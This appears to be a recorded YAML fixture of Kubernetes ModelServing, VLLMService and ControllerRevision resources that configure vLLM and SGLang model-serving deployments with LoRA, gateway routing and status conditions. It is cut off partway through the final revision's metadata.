# Written by hack/record-release.sh
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:36Z"
  generation: 1
  name: adapters
  namespace: edits
  uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
spec:
  gatewayRef:
    drainSeconds: 0
    host: adapters.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 2
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
status:
  address: http://adapters.example.com
  availableReplicas: 2
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: no ServingGroup is waiting for revision adapters-bc5c44dc7
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:44Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:44Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:41Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:41Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:36Z"
    message: asks for host "adapters.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:44Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 2
  currentRevision: adapters-bc5c44dc7
  host:
    admitted: true
    claim: edits/llm/http/adapters.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=adapters,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: adapters-bc5c44dc7
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 2
  roles:
  - name: server
    readyReplicas: 2
    replicas: 2
    updatedReplicas: 2
  servingReplicas: 2
  updateRevision: adapters-bc5c44dc7
  updatedReplicas: 2
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:47Z"
  generation: 1
  name: no-plugin
  namespace: edits
  uid: 5ed4d696-fa20-4e8d-b02f-a3043839ff36
spec:
  gatewayRef:
    drainSeconds: 0
    host: no-plugin.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    sectionName: http
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            - --served-model-name=base
            command:
            - vllm
            - serve
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            ports:
            - containerPort: 8000
              protocol: TCP
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
status:
  address: http://no-plugin.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:51Z"
    message: no ServingGroup is waiting for revision no-plugin-787f5d746d
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:54Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:54Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:53Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:53Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:47Z"
    message: asks for host "no-plugin.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:54Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: no-plugin-787f5d746d
  host:
    admitted: true
    claim: edits/llm/http/no-plugin.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=no-plugin,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: no-plugin-787f5d746d
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: no-plugin-787f5d746d
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:37Z"
  generation: 1
  name: ranks
  namespace: edits
  uid: 65c2d773-3754-4025-a9c0-94458e536a31
spec:
  gatewayRef:
    drainSeconds: 0
    host: ranks.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            - --data-parallel-size=2
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
      name: server
      replicas: 1
status:
  address: http://ranks.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: no ServingGroup is waiting for revision ranks-b86cccd86
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:46Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:46Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:44Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:41Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: asks for host "ranks.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:46Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: ranks-b86cccd86
  host:
    admitted: true
    claim: edits/llm/http/ranks.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=ranks,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: ranks-b86cccd86
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: ranks-b86cccd86
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:45Z"
  generation: 1
  name: sglang-pair
  namespace: edits
  uid: 93c49d6d-6976-4568-860f-4bdb2344df95
spec:
  gatewayRef:
    drainSeconds: 0
    host: sglang-pair.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    prefillDecode:
      protocol: SGLang
    sectionName: http
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    type: RoleRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: prefill
      replicas: 1
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: decode
      replicas: 1
status:
  address: http://sglang-pair.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:49Z"
    message: no ServingGroup is waiting for revision sglang-pair-5f7f598fb6
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:53Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:53Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:52Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:52Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:45Z"
    message: asks for host "sglang-pair.example.com" on listener "http" of Gateway
      edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:53Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: sglang-pair-5f7f598fb6
  host:
    admitted: true
    claim: edits/llm/http/sglang-pair.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=sglang-pair,modelserving.volcano.sh/role-id=prefill-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - currentRevision: sglang-pair-5f7f598fb6
    lastServedRevision: sglang-pair-5f7f598fb6
    name: prefill
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  - currentRevision: sglang-pair-5f7f598fb6
    lastServedRevision: sglang-pair-5f7f598fb6
    name: decode
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: sglang-pair-5f7f598fb6
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:37Z"
  generation: 1
  name: user
  namespace: edits
  uid: 3844a0c4-8a01-41aa-b971-8e4d6aea01f7
spec:
  gatewayRef:
    drainSeconds: 0
    host: user.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
          securityContext:
            runAsUser: 1000
      name: server
      replicas: 1
status:
  address: http://user.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:39Z"
    message: no ServingGroup is waiting for revision user-6fbfb6f487
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:47Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:47Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:45Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:43Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: asks for host "user.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:47Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: user-6fbfb6f487
  host:
    admitted: true
    claim: edits/llm/http/user.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=user,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: user-6fbfb6f487
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: user-6fbfb6f487
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:43Z"
  generation: 1
  name: vllm-pair
  namespace: edits
  uid: 60fa1e4e-0922-4789-a07f-7b840dce5cec
spec:
  gatewayRef:
    drainSeconds: 0
    host: vllm-pair.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    prefillDecode:
      protocol: vLLM
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    type: RoleRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: prefill
      replicas: 1
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: decode
      replicas: 1
status:
  address: http://vllm-pair.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:48Z"
    message: no ServingGroup is waiting for revision vllm-pair-6d9cc85b54
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:52Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:52Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:51Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:51Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:43Z"
    message: asks for host "vllm-pair.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:52Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: vllm-pair-6d9cc85b54
  host:
    admitted: true
    claim: edits/llm/http/vllm-pair.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=vllm-pair,modelserving.volcano.sh/role-id=prefill-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - currentRevision: vllm-pair-6d9cc85b54
    lastServedRevision: vllm-pair-6d9cc85b54
    name: prefill
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  - currentRevision: vllm-pair-6d9cc85b54
    lastServedRevision: vllm-pair-6d9cc85b54
    name: decode
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: vllm-pair-6d9cc85b54
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:40Z"
  generation: 1
  name: weights
  namespace: edits
  uid: 923ebc7b-8230-4618-894c-5b9dc416c491
spec:
  gatewayRef:
    drainSeconds: 0
    host: weights.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
  weights:
    claimName: models
    model: Org/m
status:
  address: http://weights.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:46Z"
    message: no ServingGroup is waiting for revision weights-687f965888
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:58Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:58Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:58Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:49Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:57Z"
    message: claim "models" has Org/m at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:11:40Z"
    message: asks for host "weights.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:58Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: weights-687f965888
  host:
    admitted: true
    claim: edits/llm/http/weights.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=weights,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: weights-687f965888
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: weights-687f965888
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-10T03:11:48Z"
    model: Org/m
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:11:38Z"
  generation: 1
  name: workers
  namespace: edits
  uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
spec:
  gatewayRef:
    drainSeconds: 0
    host: workers.example.com
    maxDrainSeconds: 0
    models:
    - base
    name: llm
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
status:
  address: http://workers.example.com
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:42Z"
    message: no ServingGroup is waiting for revision workers-7896c79699
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:11:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:11:47Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:11:47Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:38Z"
    message: asks for host "workers.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: workers-7896c79699
  host:
    admitted: true
    claim: edits/llm/http/workers.example.com
    models:
    - base
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=workers,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: workers-7896c79699
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: workers-7896c79699
  updatedReplicas: 1
---
apiVersion: aiinfra.example.com/v1alpha1
kind: VLLMService
metadata:
  creationTimestamp: "2027-01-10T03:11:48Z"
  generation: 1
  name: service
  namespace: edits
  uid: c4e64402-d5cf-429a-a8b7-23e1872cbafd
spec:
  engineArgs:
    dtype: auto
    maxModelLen: 4096
    maxNumSeqs: 8
  env:
  - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
    value: "true"
  - name: VLLM_LORA_RESOLVER_CACHE_DIR
    value: /adapters
  extraArgs:
  - --enable-lora
  gatewayRef:
    host: service.example.com
    models:
    - base
    name: llm
    sectionName: http
  image: vllm/vllm-openai:v0.35.0
  modelName: base
  modelPath: Org/m
  port: 8000
  replicas: 1
  resources:
    limits:
      nvidia.com/gpu: "1"
status:
  address: http://service.example.com
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:56Z"
    message: 'Deployment "service": 1 of 1 replicas are updated and available'
    observedGeneration: 1
    reason: RolledOut
    status: "True"
    type: DeploymentReady
  - lastTransitionTime: "2027-01-10T03:11:56Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: ReplicasReady
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:11:56Z"
    message: accepted by Gateway controller "gangway.dev/gateway-controller"
    observedGeneration: 1
    reason: RouteAccepted
    status: "True"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:11:48Z"
    message: asks for host "service.example.com" on listener "http" of Gateway edits/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:11:56Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: Ready
    status: "True"
    type: Ready
  deploymentName: service
  gatewayRefName: llm
  gatewayRefNamespace: edits
  host:
    admitted: true
    claim: edits/llm/http/service.example.com
    models:
    - base
  httpRouteName: service
  labelSelector: gangway.dev/vllmservice=service
  message: 1 of 1 replicas are Ready
  observedGeneration: 1
  phase: Running
  podDefaults:
    version: 10
  readyReplicas: 1
  replicas: 1
  serviceName: service
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          command:
          - vllm
          - serve
          env:
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Org/m
            - --enable-lora
            env:
            - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
              value: "true"
            - name: VLLM_LORA_RESOLVER_CACHE_DIR
              value: /adapters
            image: vllm/vllm-openai:v0.35.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
      name: server
    route:
      models:
      - base
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","gatewayRef":{"name":"llm","sectionName":"http","host":"adapters.example.com","models":["base"],"drainSeconds":0,"maxDrainSeconds":0},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 1c35fda4dfe691c9ab44808b64a770cc
  creationTimestamp: "2027-01-10T03:11:37Z"
  labels:
    modelserving.volcano.sh/name: adapters
    modelserving.volcano.sh/revision: bc5c44dc7
  name: adapters-bc5c44dc7
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: 8d7aeb83-7eec-413e-92a8-3ae7710000c7
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Org/m
          - --enable-lora
          - --served-model-name=base
          command:
          - vllm
          - serve
          env:
          - name: VLLM_ALLOW_RUNTIME_LORA_UPDATING
            value: "true"
          - name: VLLM_LORA_RESOLVER_CACHE_DIR
            value: /adapters
          image: vllm/vllm-openai:v0.35.0
          name: vllm
          ports:
          - containerPort: 8000
          resources:
            limits:
              nvidia.com/gpu: "1"
    name: server
  schedulerName: volcano
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
